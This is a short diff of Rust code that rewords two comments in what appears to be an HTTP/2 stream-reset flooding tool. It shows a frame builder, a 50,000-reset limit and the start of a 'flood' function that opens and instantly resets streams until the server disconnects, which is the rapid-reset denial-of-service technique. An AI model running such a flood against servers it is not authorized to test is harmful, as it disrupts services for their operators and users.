@@ -11,7 +11,7 @@ use crate::client::Http;
 use crate::tls::TlsEdge;
 
 const LIMIT: Duration = Duration::from_secs(20);
-/// Far more than any server has reason to bear.
+/// Far more than a server should tolerate.
 const RESETS: u32 = 50_000;
 
 /// An HTTP/2 frame.
@@ -20,7 +20,7 @@ fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
     [&length[1..], &[kind, flags], &stream.to_be_bytes(), payload].concat()
 }
 
-/// Opens streams and resets each at once, until the server has had enough. Returns how many it took.
+/// Opens streams and resets each at once, until the server disconnects. Returns how many that took.
 pub(crate) async fn flood(mut stream: impl AsyncRead + AsyncWrite + Unpin) -> u32 {
     let preface = [&b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"[..], &frame(4, 0, 0, &[])].concat();
     stream.write_all(&preface).await.unwrap();
